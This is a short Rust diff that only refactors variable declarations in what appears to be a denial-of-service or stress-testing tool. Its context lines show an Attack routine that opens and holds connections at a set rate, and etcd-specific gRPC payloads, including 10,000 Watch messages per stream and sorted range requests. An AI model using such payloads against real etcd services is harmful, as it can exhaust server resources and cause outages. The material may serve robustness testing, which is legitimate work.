@@ -37,7 +37,9 @@ const HOLD_SECONDS: u32 = 10;
 impl Attack {
     /// Runs the attack until `deadline`. Returns the number of connections opened and the number of bytes sent.
     pub fn run(&self, addr: SocketAddr, deadline: Instant) -> (u32, usize) {
-        let (mut open_streams, mut connection_count, mut sent_bytes) = (VecDeque::new(), 0, 0);
+        let mut open_streams = VecDeque::new();
+        let mut connection_count = 0;
+        let mut sent_bytes = 0;
         while Instant::now() < deadline {
             let next_connect_at = Instant::now() + Duration::from_secs(1) / self.rate;
             let stream = match self.door {
@@ -68,7 +70,8 @@ fn encode_streams(
     count: usize,
     write_body: impl Fn(&mut GrpcClient, &mut Vec<u8>, u32),
 ) -> Vec<u8> {
-    let (mut grpc, mut header) = (GrpcClient::default(), Vec::new());
+    let mut grpc = GrpcClient::default();
+    let mut header = Vec::new();
     grpc.token = token.to_vec();
     hpack::put_header(&mut header, (0, b"grpc-encoding"), b"gzip");
     let mut out = grpc.connect();
@@ -134,7 +137,9 @@ fn etcd_attacks(token: &[u8]) -> AttackSpecs {
     let watch_requests = encode_streams(token, "/etcdserverpb.Watch/Watch", 1, |grpc, out, stream| {
         (0..10_000).for_each(|_| grpc.write_message(out, stream, &watch, false));
     });
-    let (key, range_end, sort_target) = ("big/".into(), "big0".into(), SortTarget::Mod.into());
+    let key = "big/".into();
+    let range_end = "big0".into();
+    let sort_target = SortTarget::Mod.into();
     let sorted_range =
         RangeRequest { key, range_end, limit: 1, sort_target, ..RangeRequest::default() }.encode_to_vec();
     vec![
